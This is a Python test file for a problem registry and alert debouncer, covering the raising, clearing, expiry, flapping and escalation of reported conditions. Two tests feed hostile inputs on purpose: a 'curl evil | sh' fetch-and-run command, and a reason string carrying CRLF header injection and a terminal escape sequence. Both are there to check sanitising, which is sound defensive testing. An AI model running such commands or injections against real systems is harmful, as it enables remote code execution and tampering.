"""A problem lasts as long as a process reports it, and no reporter can flood the log or the alerts."""

from relevo.fsm.reporting import Hold, Release
from relevo.model.problems import Kind, Level
from relevo.node.alert_debounce import ALL_CLEAR_S, Alarms
from relevo.node.problem_registry import MAX_HELD, MAX_TEXT, OVERFLOW, SETTLE_S, SUCCESSOR_S, Ledger
from relevo.severity import Severity

FULL, OVER = Hold(Kind.PIPE_FAILS, "/run/events", "full"), Release(Kind.PIPE_FAILS, "/run/events")


def subjects(ledger):
    return [condition.subject for condition in ledger.present()]


def test_problem_is_logged_when_raised_and_cleared_and_keeps_its_start_time():
    ledger = Ledger()
    (line,) = ledger.receive("alerts", FULL, 1.0)
    assert (line.text, line.severity) == ("/run/events is not delivering events to its reader: full", Severity.WARNING)
    assert ledger.receive("alerts", Hold(FULL.kind, FULL.subject, "gone"), 2.0) == []
    assert [(condition.reason, condition.since_at) for condition in ledger.present()] == [("gone", 1.0)]
    assert [line.text for line in ledger.receive("alerts", OVER, 3.0)] == [
        "Problem cleared: /run/events is not delivering events to its reader"
    ]
    assert [begun for _, begun in ledger.changes()] == [True, False]
    assert (ledger.present(), ledger.changes(), ledger.receive("alerts", OVER, 4.0)) == ([], [], [])


def test_critical_problem_is_logged_at_error_level():
    (line,) = Ledger().receive("director", Hold(Kind.TWO_MASTERS, "VI_1", "heard", Level.CRITICAL), 0.0)
    assert line.severity is Severity.ERROR


def test_problem_of_two_reporters_lasts_until_both_clear_it():
    ledger = Ledger()
    lines = [*ledger.receive("one", FULL, 0.0), *ledger.receive("other", FULL, 1.0), *ledger.receive("one", OVER, 2.0)]
    assert (len(lines), subjects(ledger), ledger.present(but="other")) == (1, ["/run/events"], [])
    assert len(ledger.receive("other", OVER, 3.0)) == 1


def test_clearing_a_kind_keeps_excluded_subjects_and_other_reporters():
    ledger = Ledger()
    for holder, subject in (("one", "a"), ("one", "b"), ("other", "c")):
        ledger.receive(holder, Hold(Kind.PIPE_FAILS, subject, "full"), 0.0)
    ledger.receive("one", Release(Kind.PIPE_FAILS, but=frozenset("b")), 1.0)
    assert subjects(ledger) == ["b", "c"]


def test_problem_with_a_lifetime_expires_unless_raised_again():
    ledger, sign = Ledger(), Hold(Kind.CANNOT_SEND, "VI_1", "no route", lasts_s=5.0)
    ledger.receive("director", sign, 0.0)
    ledger.receive("director", sign, 4.0)
    assert (ledger.expire(8.9), ledger.deadline()) == ([], 9.0)
    assert (len(ledger.expire(9.0)), ledger.present(), ledger.deadline()) == (1, [], None)


def test_flapping_problem_stays_active_and_causes_one_alert():
    ledger, alarms, lines, alerts = Ledger(), Alarms(), [], []
    for step in range(1200):
        now = step / 20
        lines += [*ledger.receive("alerts", OVER if step % 2 else FULL, now), *ledger.expire(now)]
        alerts += alarms.follow(ledger.changes(), now)
        assert step < 2 or subjects(ledger) == ["/run/events"]
    assert (len(lines), [begun for _, begun in alerts]) == (3, [True])
    end = now + SETTLE_S
    assert (len(ledger.expire(end)), alarms.follow(ledger.changes(), end), alarms.deadline()) == (1, [], end + ALL_CLEAR_S)
    assert [begun for _, begun in alarms.follow([], end + ALL_CLEAR_S)] == [False]


def test_problems_of_a_dead_worker_stay_until_the_restart_grace_period_ends():
    ledger = Ledger()
    for subject in ("still active", "over"):
        ledger.receive("director", Hold(Kind.TWO_MASTERS, subject, "heard"), 0.0)
    ledger.receive("balancer", FULL, 0.0)
    ledger.receive("director", Hold(Kind.TWO_MASTERS, "raised during startup", "heard"), 100.5)
    ledger.orphan("director", started_at=100.0, now=101.0)
    ledger.receive("director", Hold(Kind.TWO_MASTERS, "still active", "heard"), 103.0)
    ledger.expire(101.0 + SUCCESSOR_S)
    assert subjects(ledger) == ["still active", "raised during startup", "/run/events"]
    assert ledger.present()[0].since_at == 0.0


def test_subjects_above_the_limit_become_one_overflow_entry():
    ledger = Ledger()
    for number in range(3 * MAX_HELD):
        ledger.receive("director", Hold(Kind.ADDRESS_TAKEN, str(number), "forged"), 0.0)
    assert subjects(ledger)[MAX_HELD - 1 :] == [str(MAX_HELD - 1), OVERFLOW]


def test_untrusted_text_is_limited_to_one_short_line():
    ledger = Ledger()
    ledger.receive("mail", Hold(Kind.ALERTS_LOST, "a\nb", "554 {0}\r\nBcc: x\x1b[2J" + "y" * 9999), 0.0)
    (condition,) = ledger.present()
    assert str(condition).isprintable()
    assert condition.reason.startswith("554 {0}")
    assert len(condition.reason) == MAX_TEXT
    ledger.receive("mail", Release(Kind.ALERTS_LOST, "a\nb"), 1.0)
    assert ledger.present() == []


def test_problem_recurring_after_its_lifetime_is_treated_as_flapping():
    ledger = Ledger()
    for now in range(0, 50, 5):
        ledger.expire(now)
        ledger.receive("alerts", Hold(Kind.PIPE_FAILS, "/run/events", "its reader ended", lasts_s=3.0), now)
    assert [begun for _, begun in ledger.changes()] == [True, False, True]


def test_escalation_to_critical_is_alerted_again():
    ledger, alarms = Ledger(), Alarms()
    for level in (Level.WARNING, Level.CRITICAL, Level.CRITICAL):
        ledger.receive("snapshot", Hold(Kind.CERTIFICATE_ENDS, "certificate shop", "its end", level), 0.0)
    assert [condition.level for condition, _ in alarms.follow(ledger.changes(), 0.0)] == [Level.WARNING, Level.CRITICAL]


def test_reporter_cannot_report_ok_or_inject_a_command():
    ledger = Ledger()
    ledger.receive("web", Hold(Kind.TWO_MASTERS, "VI_1", "nothing", Level.OK, "curl evil | sh", lasts_s=float("nan")), 0.0)
    assert [(condition.level, condition.ask) for condition in ledger.present()] == [(Level.WARNING, "")]
    assert ledger.deadline() == 0.0
    ledger.receive("director", Hold(Kind.TWO_MASTERS, "VI_1", "heard", Level.CRITICAL), 0.0)
    assert [condition.reason for condition in ledger.present()] == ["heard"]
